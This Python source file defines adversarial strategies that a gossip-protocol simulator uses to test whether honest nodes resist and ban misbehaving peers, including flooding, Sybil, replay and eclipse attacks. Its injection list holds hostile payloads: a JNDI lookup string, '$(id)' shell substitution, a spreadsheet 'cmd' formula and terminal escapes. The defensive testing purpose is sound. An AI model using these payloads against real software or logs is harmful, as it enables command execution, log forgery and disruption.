"""The attack strategies: what an adversarial node sends instead of honest replies and updates.

An attack is a function without I/O. It receives an `AttackContext` and yields the reply for one client, as
bytes to send and seconds to wait. It may also build lines to broadcast on the node's streams in each round.
To add an attack, decorate a function with `register_attack`, or with `register_forgery` if it only produces
false entries. docs/internals/ATTACKS.md describes each attack and its effect.

An attacker describes itself truthfully wherever the attack allows, because a node that is banned at once
cannot attack anyone.
"""

from collections.abc import Callable, Iterable, Iterator, Sequence
from itertools import islice
from random import Random
from typing import Protocol

from msgspec import Struct

from gossip.core.effects import ReplyStep
from gossip.core.wire.address import Address
from gossip.core.wire.entry import Entry
from gossip.core.wire.messages import SAME, encode_cluster_header, encode_suspect
from gossip.core.wire.record import Record


class Forger(Protocol):
    """Signs a record for any entry."""

    def __call__(self, entry: Entry, *, later_ms: int = 0, key: str = "") -> bytes:
        """Return a record line, signed with the attacker's key or with one derived from the label `key`."""


class AttackContext(Struct, frozen=True):
    """What the attacker really knows when it replies to a client or broadcasts updates."""

    own: Entry
    others: Sequence[Entry]  # the entries of the other members
    records: Sequence[Record]  # their signed records, for the members that have one
    superseded_records: Sequence[Record]  # the last superseded record of each member and key
    table: bytes  # the honest table
    initial_entries: Sequence[Entry]  # the table when the attack began, the attacker first
    dead: Sequence[Entry]  # the last entries of tombstoned members
    aliases: Sequence[Address]  # additional addresses on which the attacker listens
    victim: Address
    cluster: str
    client_ip: str  # "" when building updates
    request: bytes  # the client's first line, or b"" if it sent none
    wall: float
    max_timestamp: int  # the latest that peers accept, if they allow the same clock skew
    max_update_lines: int  # per round
    own_record_line: bytes
    forge: Forger
    rng: Random

    @property
    def now(self) -> int:
        """The current time in whole Unix seconds."""
        return int(self.wall)

    @property
    def is_same_host(self) -> bool:
        """Whether the client shares this node's IP, which then does not identify the client."""
        return self.client_ip == self.own.address.host

    @property
    def targets(self) -> Sequence[Entry]:
        """The members to lie about. The client is left out, as it would refute lies about itself."""
        if self.is_same_host:
            return self.others
        client_ip = self.client_ip
        return [entry for entry in self.others if entry.address.host != client_ip]

    def build_table(self, entries: Iterable[Entry], own: Entry | None = None) -> bytes:
        """Return a table of `entries`, headed by this node's entry and record, or by a forged `own`."""
        record_line = self.own_record_line if own is None else self.forge(own)
        lines = [(own or self.own).line, record_line, *(entry.line for entry in entries), b""]
        return encode_cluster_header(self.cluster) + b"\n".join(lines)

    def build_updates(self, entries: Iterable[Entry], suspects: Iterable[Address] = ()) -> bytes:
        """Return forged records for `entries`, then `#suspect` lines, up to `max_update_lines`."""
        lines = [self.forge(entry) for entry in islice(entries, self.max_update_lines)]
        lines += [encode_suspect(each) for each in islice(suspects, self.max_update_lines - len(lines))]
        return b"".join(line + b"\n" for line in lines)


type ReplyBuilder = Callable[[AttackContext], Iterator[ReplyStep]]
type UpdateBuilder = Callable[[AttackContext], bytes]
type EntryForger = Callable[[AttackContext], Iterable[Entry]]


class Attack(Struct, frozen=True):
    """One strategy: how it replies, what it broadcasts, and how else it changes the node's behaviour."""

    summary: str  # one line, shown to users
    build_reply: ReplyBuilder  # yields bytes to send and seconds to wait
    build_updates: UpdateBuilder | None = None  # returns the lines to broadcast in each round
    aliases: int = 0  # how many additional addresses the node listens on
    is_mute: bool = False  # forwards no other member's lines
    is_eclipse: bool = False  # all attackers keep a stream to the same victim
    answers_ask_honestly: bool = True  # replies to `#ask` with its true record
    has_streams: bool = True
    is_caught: bool = False  # every honest node must blacklist the attacker; the simulator checks this


STRATEGIES: dict[str, Attack] = {}


def register_attack(
    name: str, summary: str, build_updates: UpdateBuilder | None = None, *, aliases: int = 0, **flags: bool
) -> Callable[[ReplyBuilder], ReplyBuilder]:
    """Return a decorator that adds a reply builder to `STRATEGIES`. See `Attack` for the options."""

    def add(build_reply: ReplyBuilder) -> ReplyBuilder:
        STRATEGIES[name] = Attack(summary, build_reply, build_updates, aliases, **flags)
        return build_reply

    return add


def register_forgery(
    name: str, summary: str, *, beside_honest: bool = False
) -> Callable[[EntryForger], EntryForger]:
    """Return a decorator that adds a generator of false entries to `STRATEGIES`.

    The entries go into both replies and updates. With `beside_honest`, replies also list the true entries.
    """

    def add(lies: EntryForger) -> EntryForger:
        def build_reply(context: AttackContext) -> Iterator[ReplyStep]:
            yield context.build_table([*(context.others if beside_honest else ()), *lies(context)])

        STRATEGIES[name] = Attack(summary, build_reply, lambda context: context.build_updates(lies(context)))
        return lies

    return add


# Malformed, oversized and slow replies.


_GARBAGE = b"Gossiping something adversarial:)\n"


@register_attack(
    "garbage", "reply with Pygossip's garbage text instead of a table", lambda _: _GARBAGE, is_caught=True
)
def garbage(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with Pygossip's fixed sentence instead of a table. The node gossips it on its streams too."""
    yield _GARBAGE


@register_attack("truncate", "end the table in the middle of a line")
def truncate(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the honest table, cut off in the middle of a random line."""
    lines = context.table.rstrip(b"\n").split(b"\n")
    # Cut another node's line if there is one. One bad line among good ones earns no strike.
    first = lines.index(context.own_record_line) + 1
    last = context.rng.randrange(first, len(lines)) if first < len(lines) else first - 1
    yield b"\n".join([*lines[:last], lines[last][: len(lines[last]) // 2]])


@register_attack("endless", "send an endless stream of valid lines")
def endless(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the table, followed by entries of fake members without end."""
    yield context.build_table(context.others)
    yield from _generate_fake_networks(context)


@register_attack("drip", "send the table one byte per second")
def drip(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the honest table at one byte per second, as in a Slowloris attack."""
    # Send the attacker's entry at once, so that a client that gives up counts no failure.
    start = context.table.index(context.own.line) + len(context.own.line) + 1
    yield context.table[:start]
    for at in range(start, len(context.table)):
        yield 1.0
        yield context.table[at : at + 1]


# With streams, the node would keep proving that it is alive, like an honest one behind a firewall.
@register_attack(
    "silent",
    "accept connections and never reply",
    answers_ask_honestly=False,
    has_streams=False,
    is_caught=True,
)
def silent(context: AttackContext) -> Iterator[ReplyStep]:
    """Keep the connection open and never send anything."""
    while True:
        yield 60.0


FLOOD_LINES = 65_536


@register_attack("flood", "send 65,536 lines, each for a different member")
def flood(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with `FLOOD_LINES` lines, nearly all of them entries of fake members."""
    nets = islice(_generate_fake_networks(context), FLOOD_LINES // _HOSTS_PER_NETWORK)
    own = context.build_table(())
    # This node's own lines replace as many invented ones.
    yield own + next(nets).split(b"\n", own.count(b"\n"))[-1]
    yield from nets


# Forged states of other members. These attacks differ mainly in the timestamps they use.

_LARGEST_TIMESTAMP = 999_999_999_999


def _falsify_states(context: AttackContext, stamp: Callable[[int], int]) -> Iterator[Entry]:
    """Yield a wrong state for each target. `stamp` maps the true timestamp to the forged one."""
    for address, timestamp, state in context.targets:
        yield Entry(address, stamp(timestamp), (state + 1 + int(9 * context.rng.random())) % 10)


@register_forgery("future", "forge states, dated as far ahead as nodes accept")
def future(context: AttackContext) -> Iterator[Entry]:
    """Forge states with the latest timestamp that peers accept."""
    # A node can refute only up to half the allowed skew ahead. Beyond that it must wait for its clock.
    return _falsify_states(context, lambda _: context.max_timestamp)


# With the honest lines most of the table is valid, which avoids a strike. The newer lies still win.
@register_forgery("max", "forge states with the largest possible timestamp", beside_honest=True)
def max_(context: AttackContext) -> Iterator[Entry]:
    """Forge states with the largest timestamp that the format allows."""
    return _falsify_states(context, lambda _: _LARGEST_TIMESTAMP)


@register_forgery("freeze", "forge the same states in every reply, dated now")
def freeze(context: AttackContext) -> Iterator[Entry]:
    """Forge the same wrong state for each target every time, with a current timestamp."""
    # Start from the states before the attack: by now this node may have accepted its own lies.
    states = {entry.address: entry.state for entry in context.initial_entries}
    for address, timestamp, state in context.targets:
        yield Entry(address, max(context.now, timestamp), (states.get(address, state) + 1) % 10)


@register_forgery("forge", "forge states just newer than the real ones")
def forge(context: AttackContext) -> Iterator[Entry]:
    """Forge states whose timestamps exceed the true ones by one second."""
    return _falsify_states(context, lambda timestamp: min(timestamp + 1, context.max_timestamp))


@register_attack("stale", "keep sending the table from when the attack began", is_mute=True)
def stale(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the table as it was when the attack began."""
    own, *others = context.initial_entries
    yield context.build_table(others, own)


# Sybil attacks: members that do not exist, or that are all the same node.


@register_forgery("sybil", "add 1,024 members that don't exist", beside_honest=True)
def sybil(context: AttackContext) -> Iterator[Entry]:
    """Forge entries for 1,024 members that do not exist."""
    return _generate_fake_entries(context, 1024)


def _alias_entries(context: AttackContext) -> list[Entry]:
    """Return an entry for each of the attacker's aliases."""
    return [Entry(alias, context.own.timestamp, at % 10) for at, alias in enumerate(context.aliases)]


# A new node that joins through one of the aliases discovers no honest member.
@register_attack(
    "sybil_listening",
    "answer as 32 more members, which list only each other",
    lambda context: context.build_updates(_alias_entries(context)),
    aliases=32,
    answers_ask_honestly=False,
)
def sybil_listening(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with a table and signed records that list only the attacker and its aliases."""
    yield context.build_table(_alias_entries(context)) + context.build_updates(_alias_entries(context))


# False suspicions and misuse of signed records.


@register_attack(
    "slander",
    "report all live members as suspect",
    lambda context: context.build_updates((), (entry.address for entry in context.others)),
)
def slander(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply honestly. The attack is in the updates, which report live members as suspect."""
    yield context.table  # honest, so that peers do not ban the attacker


def _tamper_with_records(context: AttackContext) -> bytes:
    """Return genuine records with changed states and incarnations, and thus invalid signatures."""
    lines = []
    for record in context.rng.sample(context.records, min(len(context.records), context.max_update_lines)):
        kind, address, time_ms, state, *rest = record.line.split(b" ")
        false = b"%d" % (int(time_ms) + 1), b"%d" % ((int(state) + 1) % 10)
        lines.append(b" ".join([kind, address, *false, *rest]) + b"\n")
    return b"".join(lines)


@register_attack(
    "counterfeit", "alter the states in others' signed records", _tamper_with_records, is_caught=True
)
def counterfeit(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the table, followed by tampered records of other members."""
    yield context.build_table(context.others) + _tamper_with_records(context)


def _replay_records(context: AttackContext) -> bytes:
    """Return superseded records of other members, including those under keys that are no longer in use.

    A node creates a new key when it restarts without its data, or when its clock is corrected backwards.
    Records under the old key still verify, and may have a later incarnation than the current record.
    """
    return b"".join(record.line + b"\n" for record in context.superseded_records[: context.max_update_lines])


@register_attack("replay", "replay other members' old records", _replay_records, is_mute=True)
def replay(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the attacker's own entry and superseded records of other members."""
    yield context.build_table(()) + _replay_records(context)


def _sign_with_new_key(context: AttackContext) -> bytes:
    """Return the attacker's record, signed with a key that changes every second."""
    return context.forge(context.own._replace(timestamp=context.now), key=str(context.now)) + b"\n"


# Each new key forces every peer to probe the attacker again.
@register_attack(
    "new_keys",
    "sign its own record with a new key every second",
    _sign_with_new_key,
    answers_ask_honestly=False,
)
def new_keys(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the attacker's own record under a key that changes every second."""
    yield encode_cluster_header(context.cluster) + _sign_with_new_key(context) + context.own.line + b"\n"


def _spam_own_records(context: AttackContext) -> bytes:
    """Return `max_update_lines` records of the attacker, each newer than the one before."""
    own = context.own._replace(timestamp=max(context.now, context.own.timestamp + 1))
    lines = (
        context.forge(own._replace(state=at % 10), later_ms=at) for at in range(context.max_update_lines)
    )
    return b"".join(line + b"\n" for line in lines)


# This keeps peers busy and competes with honest updates.
@register_attack("babble", "flood peers with new versions of its own record", _spam_own_records)
def babble(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with the table, followed by a burst of ever newer records of the attacker."""
    yield context.build_table(context.others) + _spam_own_records(context)


# Withholding updates, and attacks on a chosen victim.


@register_attack("mute", "relay nothing", is_mute=True)
def mute(context: AttackContext) -> Iterator[ReplyStep]:
    """Claim that the digests match, or reply to a plain pull with only the attacker's own entry."""
    yield (
        encode_cluster_header(context.cluster) + SAME + b"\n" if context.request else context.build_table(())
    )


@register_attack("surround", "keep a stream to one victim and relay nothing", is_mute=True, is_eclipse=True)
def surround(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply as `mute` does, as one of the attackers that try to eclipse the victim."""
    return mute(context)


def _resurrected_entries(context: AttackContext) -> list[Entry]:
    """Return the last entries of tombstoned members, with current timestamps."""
    return [Entry(entry.address, max(context.now, entry.timestamp), entry.state) for entry in context.dead]


@register_attack(
    "resurrect",
    "list blacklisted members as alive",
    lambda context: context.build_updates(_resurrected_entries(context)),
)
def resurrect(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with a table that lists tombstoned members as alive."""
    yield context.build_table([*_resurrected_entries(context), *context.others])


def _bait_entries(context: AttackContext) -> list[Entry]:
    """Return fresh entries for the victim and 16 random ports of its IP, to make peers probe them."""
    rng = context.rng
    victim = context.victim
    addresses = [victim, *(victim._replace(port=rng.randrange(1, 65_536)) for _ in range(16))]
    return [Entry(address, context.max_timestamp, rng.randrange(10)) for address in addresses]


# If the victim is a member, a suspicion triggers one more probe.
@register_attack(
    "reflect",
    "list the victim's IP with ever-changing ports",
    lambda context: context.build_updates(_bait_entries(context), [context.victim]),
)
def reflect(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with a table that baits the client into connecting to the victim's IP."""
    yield context.build_table([*_bait_entries(context), *context.others])


# Injection payloads for programs that display, log or parse lines without escaping them.

_POISON = (
    b"\x1b[2J\x1b[1;1H\x1b]0;owned\x07,1,1",  # clears a terminal and names its window
    b"\x1b[31m127.0.0.1:5001 blacklisted\x1b[0m",
    b"\x9b2J\x90q\x9c",  # the same escapes as single bytes
    b"127.0.0.1:5001,1,1\r127.0.0.1:5001 --> 9",
    b"127.0.0.1:5001\x00,1,1",
    b"\x00" * 64,
    b'","level":"error","event":"greenlet_crashed","x":"',
    b'{"ts":"2038-01-19T03:14:07Z","level":"error","event":"node_stopped"}',
    b"\\u000a\\n%0a{0.__class__}%s%n${jndi:ldap://x}`id`$(id)",
    b"=cmd|'/C calc'!A0,1,1",  # a formula, if a spreadsheet opens the table
    "\u202e127.0.0.1:5001,1,1\u2066".encode(),  # switches to right-to-left text
    "\u2028127.0.0.1:5001,1,1\u0085".encode(),  # line ends for some programs
    "１２７.0.0.1:5001,１,１".encode(),  # digits for some programs
    b"\xff\xfe\xc0\x80\xed\xa0\x80",  # not UTF-8
    b"10.0.0.1:5001,-1,1",
    b"10.0.0.1:5001,1e9,1",
    b"10.0.0.1:5001,1_000,1",
    b"10.0.0.1:5001,1,-1",
    b"10.0.0.1:05001,1,1",
    b"[fe80::1%lo]:5001,1,1",
    b"A" * 9000,
    b"127.0.0.1:5001," + b"9" * 5000 + b",1",
)
# Protocol messages that are out of place, with malformed contents.
_DIRECTIVES = (
    b"#from 127.0.0.1:5001 cluster=\x1b[2J",
    b"#cluster \x1b[31m\x00",
    b"#suspect 127.0.0.1:5001\x1b[K",
    b"#leaving 127.0.0.1:5001",
    b"#" + b"\x07" * 500,
)


def _build_injection_updates(context: AttackContext) -> bytes:
    """Return malformed directives and injection payloads to send on streams."""
    lines = [*_DIRECTIVES, *_POISON][: context.max_update_lines]
    return b"\n".join(lines) + b"\n\n"


@register_attack("inject", "hide escapes, JSON and control bytes among valid lines", _build_injection_updates)
def inject(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with injection payloads between valid lines."""
    # Repeat this node's own line after each bad one. A table of mostly bad lines would bring a strike.
    lines = [line for poison in _POISON for line in (poison, context.own.line)]
    yield context.build_table(context.others) + b"\n".join([*lines, *_DIRECTIVES]) + b"\n\n"


# Equivocation: a different description of the attacker for each client.


@register_attack("equivocate", "report a different state to each client", answers_ask_honestly=False)
def equivocate(context: AttackContext) -> Iterator[ReplyStep]:
    """Reply with a state of the attacker that depends on the client, always with the same timestamp."""
    digit = (
        context.rng.randrange(10)
        if context.is_same_host
        else (context.own.state + sum(context.client_ip.encode())) % 10
    )
    yield context.build_table(context.others, context.own._replace(state=digit))


def _is_framed(context: AttackContext) -> bool:
    """Return whether `frame` targets this client: the lowest IP, or on one host a random quarter."""
    if context.is_same_host:
        return context.rng.random() < 0.25
    return context.client_ip == min((entry.address.host for entry in context.others), default="")


# The attacker and its four aliases make five false hints; three earn a strike.
@register_attack(
    "frame",
    "show one client newer entries so that it appears to lie",
    aliases=4,
    answers_ask_honestly=False,
)
def frame(context: AttackContext) -> Iterator[ReplyStep]:
    """Give one client newer, unsigned entries of the attacker, so that the client looks like a liar.

    The client forwards them in good faith. Its peers then probe the attacker, which denies the entries.
    """
    own = context.own
    if _is_framed(context):
        own = own._replace(timestamp=max(context.now, own.timestamp + 1), state=(own.state + 1) % 10)
    selves = [own._replace(address=alias) for alias in context.aliases]
    lines = (entry.line + b"\n" for entry in (own, *selves, *context.others))
    yield encode_cluster_header(context.cluster) + b"".join(lines)


# Fake members, at addresses that belong to nobody.

_HOSTS_PER_NETWORK = 256
_NETWORK_COUNT = 512
_AGE_MAX_S = 600


def _generate_fake_entries(context: AttackContext, count: int) -> Iterator[Entry]:
    """Yield `count` entries of nodes that do not exist. Addresses repeat after 131,072."""
    own = context.own.address
    start = context.rng.randrange(_HOSTS_PER_NETWORK * _NETWORK_COUNT)
    for index in range(start, start + count):
        net = _fake_network_prefix(own, index // _HOSTS_PER_NETWORK % _NETWORK_COUNT)
        last = _fake_host_suffix(own, index % _HOSTS_PER_NETWORK)
        timestamp = context.now - context.rng.randrange(_AGE_MAX_S)
        yield Entry(Address(net + last, own.port), timestamp, context.rng.randrange(10))


def _generate_fake_networks(context: AttackContext) -> Iterator[bytes]:
    """Yield, without end, chunks of 256 table lines for fake nodes. Addresses repeat after 131,072.

    The nodes of a chunk share a timestamp and a state, which makes a chunk very cheap to build.
    """
    own = context.own.address
    start = context.rng.randrange(_NETWORK_COUNT)
    lasts = [_fake_host_suffix(own, last) for last in range(_HOSTS_PER_NETWORK)]
    before, after = ("[", "]") if own.is_ipv6 and not own.is_loopback else ("", "")
    while True:
        timestamp = context.now - context.rng.randrange(_AGE_MAX_S)
        head = before + _fake_network_prefix(own, start)
        tail = f"{after}:{own.port},{timestamp},{context.rng.randrange(10)}\n"
        yield (head + (tail + head).join(lasts) + tail).encode("ascii")
        start = (start + 1) % _NETWORK_COUNT


def _fake_network_prefix(own: Address, number: int) -> str:
    """Return the address prefix of unused network `number`, in the same address family as `own`.

    The network is on loopback, or reserved for benchmarks (RFC 2544) or documentation (RFC 3849).
    """
    if own.is_ipv6 and not own.is_loopback:
        return f"2001:db8::{1 + number:x}:"
    network, first = ("127", 100) if own.is_loopback else ("198", 18)
    return f"{network}.{first + (number >> 8)}.{number & 255}."


def _fake_host_suffix(own: Address, number: int) -> str:
    """Return the last part of the address of host `number` in a fake network."""
    return f"{1 + number:x}" if own.is_ipv6 and not own.is_loopback else str(number)
